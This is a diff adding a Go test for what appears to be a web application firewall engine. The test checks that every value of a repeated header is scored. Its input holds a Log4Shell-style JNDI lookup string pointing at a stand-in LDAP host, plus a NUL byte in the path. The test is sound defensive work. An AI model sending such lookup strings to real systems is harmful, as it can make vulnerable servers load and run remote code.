@@ -35,3 +35,15 @@ func TestLongValuesAreNoTrap(t *testing.T) {
 		}
 	}
 }
+
+// The engine reads a header in the random order of a map, so the request is inspected many times.
+func TestEachValueOfARepeatedFieldIsInspected(t *testing.T) {
+	e := ruleSetOf(t, Profile{Paranoia: 1, Second: true})
+	r := get("/a%00")
+	r.Header["X-Note"] = []string{"${jndi:ldap://a.example/x}", "1"}
+	for range 100 {
+		if v := e.Inspect(r, &Settings{Threshold: 5, Limits: DefaultLimits}); v.Score != 15 {
+			t.Fatalf("rules %v with the score %d, want 15: twice the NUL, once the expression", ids(v), v.Score)
+		}
+	}
+}
